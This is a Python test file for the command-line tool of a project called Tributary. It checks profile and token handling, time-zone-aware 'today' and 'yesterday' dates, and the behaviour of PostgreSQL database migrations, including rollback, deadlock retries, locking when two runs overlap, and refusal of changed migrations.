        self.write("tributary/profiles.ini",
                   f"# mine\n[{self.hq.url}/]\ntoken_file = {token}\n\n"
                   f"[sh]\nhq = {self.hq.url}\n[default]\nhq={self.hq.url}\ntoken_file={token}\n")
        self.ask("store", "list")
        self.run_ctl("--hq", "sh", "store", "list")
        self.run_ctl("store", "list")
        self.run_ctl("store", "list", TRIB_HQ=self.hq.url + "/")
        self.run_ctl("store", "list", TRIB_TOKEN="other")
        self.assertEqual([asked[2] for asked in self.hq.asked],
                         ["Bearer s3cret", None, "Bearer s3cret", "Bearer s3cret", "Bearer other"])
        os.chmod(token, 0o644)
        self.assertIn("other users can read this token", self.ask("store", "list")[1])
        self.write("tributary/profiles.ini", "[default]\nhq = x\nurl = y\n")
        _, err = self.run_ctl("store", "list", status=FAILED)
        self.assertIn("profiles.ini:3: ", err)

    def test_token_is_never_shown(self):
        out, err = self.ask("store", "list", TRIB_TOKEN="s3cret")
        self.assertEqual(self.hq.asked[0][2], "Bearer s3cret")
        self.assertNotIn("s3cret", out + err)


class Days(Tribctl):
    """`today` and `yesterday`. The chain's date is never that of the machine, which is 25 hours behind."""

    ZONE = "Pacific/Kiritimati"

    def days_sent(self, flag, *args):
        """The dates in the requests of a command, as days from the chain's today."""
        while True:
            today = datetime.datetime.now(zoneinfo.ZoneInfo(self.ZONE)).date()
            with Service({("GET", "/v1/health"): (200, {})}, [("Trib-Time-Zone", self.ZONE)]) as service:
                self.run_ctl(flag, service.url, *args, status=FAILED, TZ="Pacific/Pago_Pago")
            if today == datetime.datetime.now(zoneinfo.ZoneInfo(self.ZONE)).date():
                return [(datetime.date.fromisoformat(day) - today).days
                        for day in re.findall(r"\d{4}-\d\d-\d\d", str(service.asked))]

    def test_options_and_positions_take_the_chain_s_days(self):
        for args, days in (
                (("day", "list", "--from", "yesterday", "--to", "today"), [-1, 0]),
                (("day", "show", "0101", "yesterday"), [-1]),
                (("rules", "try", EXAMPLE, "--since", "yesterday", "--until", "today"), [-1, 0]),
                (("tier", "set", "a" * 26, "gold", "--until", "today", "--reason", "r"), [0]),
                (("member", "edit", "a" * 26, "--consent-on", "yesterday", "--reason", "r"), [-1]),
                (("day", "show", "today", "today"), [0])):  # a store's code is no day
            self.assertEqual(self.days_sent("--hq", *args), days, args)

    def test_a_relay_names_the_day_without_hq(self):
        self.assertEqual(self.days_sent("--relay", "day", "list", "--from", "yesterday"), [-1])


@pytest.mark.slow
class Migrate(Tribctl):
    """db migrate on a scratch PostgreSQL."""

    @classmethod
    def setUpClass(cls):
        cls.top = scratch_dir()
        cls.addClassCleanup(shutil.rmtree, cls.top)
        cls.addClassCleanup(cls.postgres, "stop")
        cls.postgres("start")
        cls.conninfo = cls.postgres("conninfo").strip()

    @classmethod
    def postgres(cls, verb):
        """Run deploy/postgres.sh with this verb; returns its output."""
        return subprocess.run([os.path.join(TOP, "deploy/postgres.sh"), verb, cls.top],
                              stdin=subprocess.DEVNULL, stdout=subprocess.PIPE, text=True,
                              check=True, timeout=120).stdout

    def setUp(self):
        super().setUp()
        self.database = "t_" + self.id().rsplit(".", 1)[1][:50]
        self.sql(f"create database {self.database}", self.conninfo)
        self.mine = f"{self.conninfo} dbname={self.database}"
        self.write("schema/order", "empty.sql\n")
        self.write("schema/empty.sql", "")

    def sql(self, statement, conninfo=None):
        """psql's bare output."""
        return subprocess.run(["psql", "-XAtqc", statement, conninfo or self.mine],
                              capture_output=True, text=True, check=True, timeout=60).stdout

    def migrate(self, directory, **more):
        """(stdout, stderr) of a migration of this test's database."""
        return self.run_ctl("db", "migrate", "--postgres", self.mine, "--dir", directory, "-ojson",
                            **more)

    @pytest.mark.quick
    def test_all_are_applied_once(self):
        states = [row["state"] for row in json.loads(self.migrate(MIGRATIONS)[0])]
        self.assertEqual(set(states), {"applied"})
        again, err = self.migrate(MIGRATIONS)
        self.assertEqual([row["state"] for row in json.loads(again)], ["present"] * len(states))
        self.assertEqual(err, "")
        self.assertEqual(self.sql("select count(*) from trib.schema_migration").strip(),
                         str(len(states)))

    def test_default_directory_is_the_working_directory_s(self):
        self.run_ctl("db", "migrate", cwd=TOP, TRIB_POSTGRES=self.mine)

    def test_failed_file_leaves_nothing_and_stops(self):
        self.write("m/0001_a.sql", "create table a (x int);")
        self.write("m/0002_b.sql", "create table b (x int); select 1/0;")
        self.write("m/0003_c.sql", "create table c (x int);")
        out, err = self.migrate(self.dir + "/m", status=FAILED)
        self.assertEqual([row["name"] for row in json.loads(out)], ["a"])
        self.assertIn("0002_b.sql: ERROR:  division by zero", err)
        self.assertEqual(self.sql("select to_regclass('a'), to_regclass('b'), to_regclass('c')"),
                         "a||\n")
        self.write("m/0002_b.sql", "create table b (x int);")
        self.assertEqual(len(json.loads(self.migrate(self.dir + "/m")[0])), 3)

    def test_a_file_is_tried_again_three_times_after_a_deadlock(self):
        self.write("m/0001_a.sql", "create sequence attempt;")
        self.write("m/0002_b.sql", "create table b (x int);"
                   " do $$ begin if nextval('attempt') < 7 then raise deadlock_detected; end if; end $$;")

        self.migrate(self.dir + "/m", status=FAILED)
        self.assertEqual(self.sql("select last_value, to_regclass('b') from attempt"), "4|\n")
        _, err = self.migrate(self.dir + "/m")

        self.assertEqual(err.count("0002_b.sql: trying again"), 2)
        self.assertEqual(self.sql("select to_regclass('b')"), "b\n")

    @pytest.mark.quick
    def test_changed_or_unknown_migrations_are_refused(self):
        self.write("m/0001_a.sql", "create table a (x int);")
        self.write("m/0002_b.sql", "create table b (x int);")
        self.migrate(self.dir + "/m")
        self.write("m/0003_c.sql", "create table c (x int);")
        self.write("m/0001_a.sql", "create table a (x int); ")
        _, err = self.migrate(self.dir + "/m", status=FAILED)
        self.assertIn("another checkout of Tributary (0001_a.sql differs)", err)
        self.write("m/0001_a.sql", "create table a (x int);")
        os.remove(self.dir + "/m/0002_b.sql")
        os.remove(self.dir + "/m/0003_c.sql")
        _, err = self.migrate(self.dir + "/m", status=FAILED)
        self.assertIn("the database has migration 2 (b)", err)
        self.assertEqual(self.sql("select to_regclass('c')"), "\n")

    def test_strange_directories_are_refused(self):
        self.migrate(self.dir + "/none", status=FAILED)
        _, err = self.run_ctl("db", "migrate", "--postgres", self.mine, status=FAILED)
        self.assertEqual(err, "tribctl: no folder 'migrations' here; name it with --dir\n")
        self.write("m/readme", "")
        self.migrate(self.dir + "/m", status=FAILED)
        self.write("m/0002_b.sql", "")
        self.assertIn("migration 0001 is missing", self.migrate(self.dir + "/m", status=FAILED)[1])
        self.write("m/1_a.sql", "")
        self.migrate(self.dir + "/m", status=FAILED)

    def test_file_must_not_end_its_transaction(self):
        self.write("m/0001_a.sql", "create table a (x int); commit;")
        _, err = self.migrate(self.dir + "/m", status=FAILED)
        self.assertIn("ends its own transaction", err)

    @pytest.mark.race
    def test_two_at_once_apply_each_file_once(self):
        self.write("m/0001_a.sql", "create table a (x int); select pg_sleep(0.5);")
        run = [TRIBCTL, "db", "migrate", "--postgres", self.mine, "--dir", self.dir + "/m", "-ojson"]
        both = [subprocess.Popen(run, stdout=subprocess.PIPE, stderr=subprocess.DEVNULL, text=True)
                for _ in range(2)]
        states = sorted(json.loads(p.communicate(timeout=60)[0])[0]["state"] for p in both)
        self.assertEqual([p.returncode for p in both], [0, 0])
        self.assertEqual(states, ["applied", "present"])

    def reader(self, statement):
        """A session of a login without rights, which has run the statement and stays open."""
        self.sql("drop role if exists reader; create role reader login")
        session = subprocess.Popen(["psql", "-XAtq", f"{self.mine} user=reader"], text=True,
                                   stdin=subprocess.PIPE, stdout=subprocess.PIPE)
        self.addCleanup(session.communicate, timeout=60)
        session.stdin.write(f"{statement};\n\\echo done\n")
        session.stdin.flush()
        while session.stdout.readline() != "done\n":
            self.assertIsNone(session.poll())

    def test_who_may_not_migrate_stops_nobody_by_the_lock(self):
        self.write("m/0001_a.sql", "create table a (x int);")
        self.reader("select pg_advisory_lock(7310570061)")
        self.assertEqual(len(json.loads(self.migrate(self.dir + "/m")[0])), 1)

    def test_who_keeps_a_transaction_open_is_named(self):
        self.write("m/0001_a.sql", "create table a (x int); grant select on a to public;")
        self.migrate(self.dir + "/m")
        self.reader("begin; select * from a")
        self.write("m/0002_b.sql", "alter table a add y int;")
        _, err = self.migrate(self.dir + "/m", status=FAILED, PGOPTIONS="-c lock_timeout=100ms")
        self.assertRegex(err, r"0002_b.sql: ERROR: .*\n.*open transactions: reader \(pid \d+\)")
